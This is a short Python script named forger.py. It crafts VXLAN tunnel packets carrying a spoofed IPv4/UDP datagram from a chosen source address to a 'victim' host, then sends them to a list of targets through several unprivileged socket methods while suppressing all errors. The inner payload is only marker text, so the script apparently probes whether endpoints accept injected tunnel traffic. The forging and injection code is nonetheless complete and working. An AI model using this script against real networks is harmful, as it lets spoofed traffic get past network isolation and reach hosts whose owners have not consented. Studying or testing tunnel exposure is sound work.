"""Sends a tunnel packet to each TARGET, in every way that needs no privilege.

Usage: forger.py SENDER SOURCE_PORT PORT VNI MAC SOURCE VICTIM TARGET...

The packet contains a datagram from SOURCE to port 9000 of VICTIM, whose text names the SENDER. The ports, VNI and MAC
belong to the tunnel of the victim's machine.
"""

import contextlib
import socket
import struct
import sys

SENDER, SOURCE_PORT, PORT, VNI, MAC, SOURCE, VICTIM, *TARGETS = sys.argv[1:]


def tunnel_packet(text):
    udp = struct.pack("!4H", 9000, 9000, 8 + len(text), 0) + text.encode()
    start = struct.pack("!4H2B", 0x4500, 20 + len(udp), 0, 0, 64, socket.IPPROTO_UDP)
    addresses = socket.inet_aton(SOURCE) + socket.inet_aton(VICTIM)
    checksum = -sum(struct.unpack("!9H", start + addresses)) % 0xFFFF
    vxlan = struct.pack("!2I", 1 << 27, int(VNI) << 8)
    ethernet = bytes.fromhex(MAC.replace(":", "")) + b"\x02" * 6 + b"\x08\x00"
    return vxlan + ethernet + start + struct.pack("!H", checksum) + addresses + udp


for target in TARGETS:
    for family, host in [(socket.AF_INET, target), (socket.AF_INET6, f"::ffff:{target}")]:
        sender = socket.socket(family, socket.SOCK_DGRAM)
        with contextlib.suppress(PermissionError):
            sender.bind(("", int(SOURCE_PORT)))
        with contextlib.suppress(OSError):
            sender.sendto(tunnel_packet(f"{SENDER} sent to {host}"), (host, int(PORT)))
        with contextlib.suppress(OSError):
            sender.connect((host, int(PORT)))
            sender.send(tunnel_packet(f"{SENDER} connected to {host}"))
        sender.close()
